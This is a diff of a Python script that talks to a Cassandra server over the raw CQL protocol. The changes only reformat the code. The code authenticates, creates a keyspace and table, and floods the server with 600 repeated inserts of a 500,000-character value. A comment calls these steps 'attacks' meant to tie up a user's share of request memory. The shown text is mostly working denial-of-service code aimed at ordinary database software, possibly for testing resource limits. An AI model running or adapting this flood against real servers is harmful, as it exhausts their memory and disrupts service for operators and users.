@@ -27,7 +27,10 @@ def answer(connection):
 def connect(target):
     connection = socket.create_connection((target.host, target.port), 60)
     token = f"\0{target.user}\0{target.password}".encode()
-    for request in frame(STARTUP, b"\0\1\0\x0bCQL_VERSION\0\x053.0.0"), frame(AUTH_RESPONSE, struct.pack(">I", len(token)) + token):
+    for request in (
+        frame(STARTUP, b"\0\1\0\x0bCQL_VERSION\0\x053.0.0"),
+        frame(AUTH_RESPONSE, struct.pack(">I", len(token)) + token),
+    ):
         connection.sendall(request)
         answer(connection)
     return connection
@@ -43,12 +46,15 @@ def send_and_leave(target, text, connections, each):
 
 
 def create_row(target):
-    statements = ["CREATE KEYSPACE IF NOT EXISTS costly WITH replication = {'class': 'SimpleStrategy', 'replication_factor': 1}",
-                  "CREATE TABLE IF NOT EXISTS costly.t (k int PRIMARY KEY, v text)",
-                  f"INSERT INTO costly.t (k, v) VALUES (1, '{'v' * 500_000}')"]
+    statements = [
+        "CREATE KEYSPACE IF NOT EXISTS costly WITH replication = {'class': 'SimpleStrategy', 'replication_factor': 1}",
+        "CREATE TABLE IF NOT EXISTS costly.t (k int PRIMARY KEY, v text)",
+        f"INSERT INTO costly.t (k, v) VALUES (1, '{'v' * 500_000}')",
+    ]
     with connect(target) as connection:
         for statement in statements:
-            # The statements of the earlier attacks may still run, and hold this user's share of the memory for requests.
+            # The statements of the earlier attacks may still run, and hold this user's share of the memory for
+            # requests.
             for _ in range(600):
                 connection.sendall(query(statement))
                 opcode, body = answer(connection)
